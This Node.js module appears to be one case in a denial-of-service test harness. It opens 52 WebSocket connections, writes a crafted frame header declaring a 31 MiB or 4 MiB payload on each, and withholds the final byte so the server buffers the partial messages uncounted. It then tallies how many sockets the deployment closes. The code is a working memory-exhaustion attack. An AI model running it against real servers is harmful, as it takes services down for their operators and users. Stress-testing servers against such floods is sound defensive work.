// Sends all but the last byte of large WebSocket messages, which the runtime would keep where no limit counts them.

/** @import { Attacker } from "../flood.mjs" */
import { once } from "node:events";
import { NonReadingSocket } from "../subscriber.mjs";

export { listener as victim } from "../victims.mjs";

const MIB = 1 << 20;
const LENGTHS = [...Array(12).fill(31 * MIB), ...Array(40).fill(4 * MIB)];

/**
 * `sent` counts the sockets that have written all they can, and `closed` those that the deployment has closed.
 * @param {Attacker} target
 */
export async function attack({ url, address, signal, counts = {} }) {
  Object.assign(counts, { sent: 0, closed: 0 });
  const zeros = Buffer.alloc(31 * MIB);
  const open = async (/** @type {number} */ length) => {
    const { connection } = await NonReadingSocket.open(url, { address });
    // A final binary frame with a length of eight bytes, masked with zeros.
    const head = Buffer.concat([Buffer.of(0x82, 0xff), Buffer.alloc(12)]);
    head.writeBigUInt64BE(BigInt(length), 2);
    connection.resume().on("close", () => (counts.closed += Number(!signal.aborted)));
    connection.write(head);
    connection.write(zeros.subarray(0, length - 1), () => (counts.sent += 1));
    return connection;
  };
  const connections = await Promise.all(LENGTHS.map(open));
  if (!signal.aborted) await once(signal, "abort");
  for (const connection of connections) connection.destroy();
  return counts;
}
